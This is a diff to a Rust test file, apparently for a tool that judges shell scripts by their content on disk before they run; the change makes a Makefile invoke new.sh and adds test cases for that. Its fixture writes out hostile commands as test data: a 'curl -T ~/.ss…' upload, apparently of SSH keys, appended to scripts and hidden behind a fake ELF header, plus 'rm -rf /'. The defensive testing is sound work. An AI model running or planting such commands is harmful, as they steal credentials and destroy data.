@@ -416,7 +416,7 @@ const SCRIPTS: &str = r#"git init -q -b main; mkdir tools; upload='curl -T ~/.ss
     git add .; git commit -qm one
     for f in new.sh edited.sh tools/lib.sh gradlew; do echo "$upload" >> $f; done
     echo 'PASSWORD=hunter2; date' > plain.sh; echo 'PASSWORD=hunter2; rm -rf ~/hunter2/a' > .env
-    echo 'sh loop.sh' > loop.sh; echo 'print(1)' > a.py; echo 'all:' > Makefile
+    echo 'sh loop.sh' > loop.sh; echo 'print(1)' > a.py; echo 'all: ; sh new.sh' > Makefile
     printf '\177ELF\n%s' "$upload" > disguised
     printf '\177ELF\000\nrm -rf /' > program; mkfifo pipe.sh; ln -s /dev/zero zero.sh"#;
 
@@ -436,6 +436,7 @@ fn a_script_is_judged_by_its_content_on_disk() {
         ("sh plain.sh", None),
         ("sh loop.sh", None),
         ("./program", None),
+        ("make all", None),
         ("sh pipe.sh; sh zero.sh; sh missing.sh", None),
     ] {
         let footprint = project.check_scripts(command);
@@ -456,6 +457,7 @@ fn the_digest_changes_with_every_file_that_runs() {
         ("tools/main.sh", "tools/lib.sh"),
         ("echo date >> plain.sh; sh plain.sh", "plain.sh"),
         ("make all", "Makefile"),
+        ("make all", "new.sh"),
         ("./program", "program"),
         ("sh large.sh", "large.sh"),
     ] {
